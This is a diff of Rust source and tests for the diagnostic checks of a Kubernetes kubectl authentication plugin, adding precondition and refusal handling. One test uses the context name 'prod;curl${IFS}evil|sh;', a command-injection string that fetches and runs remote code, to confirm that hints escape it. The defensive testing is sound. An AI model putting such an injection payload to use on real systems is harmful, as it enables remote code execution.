@@ -6,6 +6,7 @@ use gatepass_break_glass::certificate::GROUP as BREAK_GLASS_GROUP;
 use gatepass_client::auth::credential::Credential;
 use gatepass_client::auth::groups;
 use gatepass_client::error::HINT_MARKER;
+use gatepass_client::http::Route;
 use gatepass_client::os::terminal::MESSAGE_PREFIX;
 use gatepass_client::store::{Entry, Store};
 use gatepass_client::text::escape::{Escaped, argument};
@@ -13,6 +14,7 @@ use gatepass_client::text::hints::SETUP_HINT;
 use gatepass_terminal::wait::wait_for;
 use serde_json::Value;
 
+use super::refusal::{self, Verdict};
 use super::{CHECK_TIMEOUT, CheckResult, CheckStatus, MAX_HEAVY_CHECKS, NETWORK_TIMEOUT};
 use crate::break_glass::session::EmergencySession;
 use crate::cli::ConnectionArgs;
@@ -21,10 +23,10 @@ use crate::kubernetes::kubeconfig::Context;
 use crate::kubernetes::kubectl::{self, Failure, KubectlError};
 use crate::kubernetes::target::Target;
 use crate::parallel::for_each_cluster_up_to;
+use crate::system::System;
 
 const CHECK: &str = "kubeconfig";
-const REFUSAL_HINT: &str = "fix any failed check above, or log in again: kubectl gatepass login; \
-    if that does not help, ask your platform team";
+const REFUSAL_HINT: &str = "fix any failed check above, or else ask your platform team";
 const EMERGENCY_REFUSAL_HINT: &str = "fix any failed check above. If the emergency session was \
     revoked, return to your own login: kubectl gatepass break-glass close";
 
@@ -39,6 +41,9 @@ pub(super) struct LocalState<'a> {
     pub(super) sessions: &'a [(&'a str, &'a str)],
     pub(super) emergency_sessions: &'a [EmergencySession],
     pub(super) store: Option<&'a Store>,
+    pub(super) has_keyring_failed: bool,
+    /// The URL of each issuer that did not respond, and the route that was tried.
+    pub(super) unreachable_issuers: &'a [(&'a str, Option<Route>)],
     /// The issuers whose gateway accepts a client certificate without a gateway token.
     pub(super) certificate_gateways: &'a [String],
     pub(super) kubeconfig_flag: Option<&'a str>,
@@ -46,8 +51,40 @@ pub(super) struct LocalState<'a> {
     pub(super) search_path: &'a str,
 }
 
+impl LocalState<'_> {
+    fn has_session(&self, issuer: &str, target: &Target) -> bool {
+        self.sessions.contains(&(issuer, &target.settings.profile))
+    }
+
+    fn is_in_emergency(&self, target: &Target) -> bool {
+        let mut open = self.emergency_sessions.iter();
+        (target.issuer()).is_some_and(|issuer| open.any(|session| session.is_for_issuer(issuer)))
+    }
+
+    fn has_responding_gateway(&self, issuer: &str) -> bool {
+        self.certificate_gateways.iter().any(|url| url == issuer)
+    }
+
+    /// The earlier check whose failure leaves nothing to learn from running kubectl.
+    fn failed_precondition(&self, target: &Target) -> Option<&'static str> {
+        let issuer = target.issuer()?;
+        let mut unreachable = self.unreachable_issuers.iter();
+
+        if self.has_keyring_failed && !self.has_session(issuer, target) {
+            return Some("keyring");
+        }
+        let is_unreachable =
+            unreachable.any(|(url, route)| *url == issuer && *route == target.route);
+        (target.uses_gateway() && is_unreachable).then_some("issuer")
+    }
+}
+
 /// Checks each context that runs the plugin.
-pub(super) async fn check(contexts: &Contexts, local_state: &LocalState<'_>) -> Vec<CheckResult> {
+pub(super) async fn check(
+    contexts: &Contexts,
+    local_state: &LocalState<'_>,
+    system: &System<'_>,
+) -> Vec<CheckResult> {
     let mut plugin_contexts: Vec<_> = contexts.all.iter().collect();
     if let Some(context) = &contexts.named {
         plugin_contexts.retain(|(entry, _)| entry.name == *context);
@@ -76,7 +113,7 @@ pub(super) async fn check(contexts: &Contexts, local_state: &LocalState<'_>) -> 
         MAX_HEAVY_CHECKS,
         &plugin_contexts,
         async |(context, target)| match target {
-            Ok(target) => check_context(context, target, local_state).await,
+            Ok(target) => check_context(context, target, local_state, system).await,
             Err(error) => {
                 let message = format!("context {}: {error}", Escaped(&context.name));
                 vec![CheckResult::failed(
@@ -94,6 +131,7 @@ async fn check_context(
     context: &Context,
     target: &Target,
     local_state: &LocalState<'_>,
+    system: &System<'_>,
 ) -> Vec<CheckResult> {
     let server = context.cluster.server();
     if !target.uses_gateway() && local_state.break_glass_servers.contains(&server) {
@@ -101,30 +139,18 @@ async fn check_context(
     }
 
     let subject = format!("kubectl to reach {server}");
-    let line = wait_for(&subject, check_access(context, target, local_state)).await;
-    let line = suggest_closing(line, target, local_state.emergency_sessions);
-    let line = suggest_repair(line, context, target, local_state.certificate_gateways);
-    let fallback = (target.uses_gateway() && line.state == CheckStatus::Failed)
-        .then(|| fallback_note(&context.name));
+    let line = wait_for(&subject, check_access(context, target, local_state, system)).await;
+    let line = suggest_repair(line, context, target, local_state);
+
+    let has_responded =
+        (target.issuer()).is_some_and(|url| local_state.has_responding_gateway(url));
+    let has_no_access = matches!(line.state, CheckStatus::Failed | CheckStatus::Unknown);
+    let may_be_down = target.uses_gateway() && has_no_access && !has_responded;
+    let fallback = may_be_down.then(|| fallback_note(&context.name));
     once(line)
         .chain(check_profile(context))
         .chain(fallback)
         .collect()
-}
-
-/// A new login does not help against a refusal while kubectl uses an emergency session.
-fn suggest_closing(line: CheckResult, target: &Target, open: &[EmergencySession]) -> CheckResult {
-    let is_in_emergency = target
-        .issuer()
-        .is_some_and(|issuer| open.iter().any(|session| session.is_for_issuer(issuer)));
-    if !is_in_emergency || line.hint.as_deref() != Some(REFUSAL_HINT) {
-        return line;
-    }
-
-    CheckResult {
-        hint: Some(EMERGENCY_REFUSAL_HINT.into()),
-        ..line
-    }
 }
 
 fn fallback_note(context: &str) -> CheckResult {
@@ -140,13 +166,10 @@ async fn check_access(
     context: &Context,
     target: &Target,
     local_state: &LocalState<'_>,
+    system: &System<'_>,
 ) -> CheckResult {
     let Context { name, user, .. } = context;
-    let has_session = |issuer| {
-        local_state
-            .sessions
-            .contains(&(issuer, &target.settings.profile))
-    };
+    let has_session = |issuer| local_state.has_session(issuer, target);
     let escaped_name = Escaped(name);
 
     if let Some((problem, remedy)) = user.other_credentials(name) {
@@ -165,6 +188,12 @@ async fn check_access(
         );
     }
 
+    if let Some(check) = local_state.failed_precondition(target) {
+        let message =
+            format!("context {escaped_name} was not tested, because the {check} check failed");
+        return CheckResult::unknown(CHECK, message, None);
+    }
+
     if target.issuer().is_some_and(|issuer| !has_session(issuer)) {
         let message =
             format!("context {escaped_name} was not tested, because you are not logged in");
@@ -177,7 +206,7 @@ async fn check_access(
     }
 
     let connection = &ConnectionArgs::new(Some(name), local_state.kubeconfig_flag);
-    let line = interpret_whoami(name, target.uses_gateway(), whoami(connection).await);
+    let line = authenticate(name, target, local_state, system).await;
     if line.state == CheckStatus::Failed {
         return line;
     }
@@ -197,6 +226,55 @@ async fn check_access(
     let hint = "if kubectl reports Forbidden, use another namespace, or ask your platform team \
                 for a RoleBinding for your username or one of your groups";
     CheckResult::warning(CHECK, message, hint)
+}
+
+/// Runs `kubectl auth whoami`, and finds the advice for a refusal.
+async fn authenticate(
+    context: &str,
+    target: &Target,
+    local_state: &LocalState<'_>,
+    system: &System<'_>,
+) -> CheckResult {
+    let connection = &ConnectionArgs::new(Some(context), local_state.kubeconfig_flag);
+    let output = whoami(connection).await;
+    let is_refused = output
+        .as_ref()
+        .is_err_and(|error| is_refusal(error.failure()));
+
+    let line = interpret_whoami(context, target.uses_gateway(), output);
+    if !is_refused {
+        return line;
+    }
+
+    // The session is not what kubectl uses, so neither a renewal nor a login helps.
+    if local_state.is_in_emergency(target) {
+        return CheckResult::failed(CHECK, line.message, EMERGENCY_REFUSAL_HINT);
+    }
+
+    let Some(store) = local_state.store else {
+        return line;
+    };
+    match refusal::ask_issuer(target, store, system).await {
+        Verdict::Renewed => {
+            interpret_whoami(context, target.uses_gateway(), whoami(connection).await)
+        }
+        Verdict::Refused(error) => {
+            let message = format!("context {}: {error}", Escaped(context));
+            CheckResult::new(CHECK, CheckStatus::Failed, message, error.hint())
+        }
+        Verdict::Unknown => line,
+    }
+}
+
+/// Whether Gatepass itself has refused the request.
+fn is_refusal(failure: Failure) -> bool {
+    matches!(
+        failure,
+        Failure::Refused
+            | Failure::Unauthorized {
+                is_from_gateway: true
+            }
+    )
 }
 
 /// Why the credential that kubectl has just used lacks the session's earlier groups.
@@ -260,12 +338,12 @@ fn suggest_repair(
     line: CheckResult,
     context: &Context,
     target: &Target,
-    certificate_gateways: &[String],
+    local_state: &LocalState<'_>,
 ) -> CheckResult {
     let Some(issuer) = target.issuer() else {
         return line;
     };
-    let has_gateway = certificate_gateways.iter().any(|gateway| gateway == issuer);
+    let has_gateway = local_state.has_responding_gateway(issuer);
 
     if line.state == CheckStatus::Failed {
         let is_unauthorized = Failure::classify(&line.message).is_unauthorized();
@@ -382,10 +460,7 @@ fn describe_failure(context: &str, uses_gateway: bool, error: KubectlError) -> C
 
 fn failure_hint(failure: Failure, uses_gateway: bool) -> &'static str {
     match failure {
-        Failure::Refused
-        | Failure::Unauthorized {
-            is_from_gateway: true,
-        } => REFUSAL_HINT,
+        _ if is_refusal(failure) => REFUSAL_HINT,
         Failure::Unauthorized { .. } | Failure::Forbidden | Failure::ForbiddenPath
             if !uses_gateway =>
         {
@@ -402,19 +477,26 @@ fn failure_hint(failure: Failure, uses_gateway: bool) -> &'static str {
 
 #[cfg(test)]
 mod tests {
-    use gatepass_api::kubeconfig::{EXTENSION, entries};
+    use gatepass_api::kubeconfig::{EXTENSION, entries, entries_with_issuer};
     use gatepass_client::os::runtime::block_on;
+    use gatepass_client::testing::fake_home::FakeHome;
     use serde_json::json;
 
     use super::*;
     use crate::kubernetes::kubeconfig::Config;
     use crate::kubernetes::target::tests::with_resolver;
+    use crate::system::tests::system_of;
 
     const ISSUER: &str = "https://i.example.com";
 
     fn contexts(config: &Value) -> Contexts {
         let config = Config::parse(&config.to_string()).unwrap();
         with_resolver(|resolver| Contexts::new(config, None, resolver))
+    }
+
+    fn run_check(contexts: &Contexts, local_state: &LocalState<'_>) -> Vec<CheckResult> {
+        let home = FakeHome::new(ISSUER, true);
+        block_on(check(contexts, local_state, &system_of(&home))).unwrap()
     }
 
     /// Checks a kubeconfig whose user entry has `field` in addition to `exec`. No test that uses
@@ -433,7 +515,7 @@ mod tests {
             break_glass_servers: &["break-glass-server"],
             ..LocalState::default()
         };
-        block_on(check(&config, &local_state)).unwrap()
+        run_check(&config, &local_state)
     }
 
     #[test]
@@ -459,13 +541,13 @@ mod tests {
     #[cfg(unix)]
     #[test]
     fn quotes_context_name_in_hint() {
-        let config = gatepass_api::kubeconfig::entries_with_issuer(
+        let config = entries_with_issuer(
             "prod;curl${IFS}evil|sh;",
             &json!({"server": "s"}),
             "kubectl-gatepass",
             ISSUER,
         );
-        let lines = block_on(check(&contexts(&config), &LocalState::default())).unwrap();
+        let lines = run_check(&contexts(&config), &LocalState::default());
         let hint = lines[0].hint.as_ref().expect("a login hint");
         assert_eq!(
             hint,
@@ -479,6 +561,35 @@ mod tests {
         let last = lines.last().expect("two lines");
         assert!(last.message.contains("cluster administrator's"), "{last:?}");
         assert_eq!(check_with_field("unrelated", ISSUER).len(), 1);
+    }
+
+    #[test]
+    fn skips_a_context_whose_precondition_has_failed() {
+        let server = json!({"server": ISSUER});
+        let config = contexts(&entries_with_issuer(
+            "prod",
+            &server,
+            "kubectl-gatepass",
+            ISSUER,
+        ));
+        let tunnel = Route {
+            server: "https://localhost:1".parse().unwrap(),
+            proxy: None,
+        };
+
+        for (has_keyring_failed, route, cause) in [
+            (true, Some(tunnel.clone()), "the keyring check failed"),
+            (false, None, "the issuer check failed"),
+            (false, Some(tunnel), "you are not logged in"),
+        ] {
+            let local_state = LocalState {
+                has_keyring_failed,
+                unreachable_issuers: &[(ISSUER, route)],
+                ..LocalState::default()
+            };
+            let line = run_check(&config, &local_state).remove(0);
+            assert!(line.message.ends_with(cause), "{line:?}");
+        }
     }
 
     #[test]
@@ -497,10 +608,7 @@ mod tests {
                 certificate_gateways: gateways,
                 ..LocalState::default()
             };
-            let hint = block_on(check(&config, &local_state))
-                .unwrap()
-                .remove(0)
-                .hint;
+            let hint = run_check(&config, &local_state).remove(0).hint;
             hint.unwrap()
                 .ends_with(&format!("kubectl gatepass setup {ISSUER}"))
         };
@@ -529,7 +637,7 @@ mod tests {
             );
             config["users"][0]["user"]["exec"]["args"] = json!(args);
             let config = contexts(&config);
-            let lines = block_on(check(&config, &LocalState::default())).unwrap();
+            let lines = run_check(&config, &LocalState::default());
             let mut hints = lines.iter().filter_map(|line| line.hint.as_ref());
             assert_eq!(
                 hints.any(|hint| hint.contains("--profile reader")),
@@ -543,7 +651,7 @@ mod tests {
     fn does_not_run_impostor_program() {
         let config = entries("prod", &json!({"server": "s"}), "./kubectl-gatepass");
         let config = contexts(&config);
-        let lines = block_on(check(&config, &LocalState::default())).unwrap();
+        let lines = run_check(&config, &LocalState::default());
         let [line] = &lines[..] else {
             panic!("{lines:?}")
         };
@@ -626,7 +734,7 @@ mod tests {
         let empty: Value =
             json!({"kind": "Config", "clusters": null, "users": null, "contexts": null});
         let empty = contexts(&empty);
-        let lines = block_on(check(&empty, &LocalState::default())).unwrap();
+        let lines = run_check(&empty, &LocalState::default());
         assert_eq!(lines[0].state, CheckStatus::Warning);
     }
 }
